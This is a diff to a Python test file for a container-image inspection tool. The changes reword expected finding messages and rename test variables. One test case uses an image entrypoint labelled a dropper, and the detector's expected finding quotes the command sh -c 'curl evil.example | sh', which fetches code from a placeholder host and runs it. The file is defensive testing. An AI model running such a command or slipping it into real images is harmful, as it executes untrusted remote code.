@@ -81,7 +81,7 @@ def compare(registry: FakeRegistry, layers: Sequence[bytes], **runs: Any) -> lis
         (
             [BASE, EMPTY, app("1.0")],
             {"Entrypoint": DROPPER},
-            ["the first program: sh -c 'curl evil.example | sh'"],
+            ["startup command: sh -c 'curl evil.example | sh'"],
         ),
     ],
 )
@@ -133,7 +133,7 @@ def test_a_registry_that_withholds_a_layer_leaves_a_critical_finding_and_hides_n
     monkeypatch.setattr("quorumseal_addons.images.registry._MAX_SILENT_SECONDS", 0.5)
     registry.lies[f"GET /v2/widget/blobs/{digest_of(app('1.1'))}"] = lie
     unread, root = compare(registry, [BASE, EMPTY, app("1.1")], User="0")
-    assert (unread.mark, unread.says) == (Severity.CRITICAL, "This machine did not look into the image")
+    assert (unread.mark, unread.says) == (Severity.CRITICAL, "The container image was not inspected")
     assert why in unread.quotes[0]
     assert root.quotes == ("app",)
 
@@ -143,7 +143,7 @@ def test_layers_too_large_to_fetch_leave_a_critical_finding(
 ) -> None:
     monkeypatch.setattr("quorumseal_addons.inspect.contents.registry_images.MAX_LAYERS_BYTES", 5_000)
     (unread,) = compare(registry, [BASE, EMPTY, app("1.1", entry("srv/data/x", "x"))])
-    assert (unread.mark, unread.quotes) == (Severity.CRITICAL, ("it would have to fetch 0.1 MB",))
+    assert (unread.mark, unread.quotes) == (Severity.CRITICAL, ("the download would be too large (0.1 MB)",))
 
 
 def test_a_review_compares_images_by_digest_and_all_is_new_if_the_one_before_is_gone(
@@ -158,7 +158,7 @@ def test_a_review_compares_images_by_digest_and_all_is_new_if_the_one_before_is_
     old, new = requested("1.0"), requested("1.1")
     small_image("moved", layers=[EMPTY], config={"config": {"User": "0"}}).place(registry, "1.1")
     gone = LocalFile(name="widget", sha256="00" * 32, uri=old.uri)
-    calm, alarming = (
+    with_baseline, without_baseline = (
         codes_of(
             sample(
                 new,
@@ -168,5 +168,5 @@ def test_a_review_compares_images_by_digest_and_all_is_new_if_the_one_before_is_
         )
         for file in (old, gone)
     )
-    assert calm == set()
-    assert alarming >= {"baseline-missing", "set-uid", "autostart"}
+    assert with_baseline == set()
+    assert without_baseline >= {"baseline-missing", "set-uid", "autostart"}
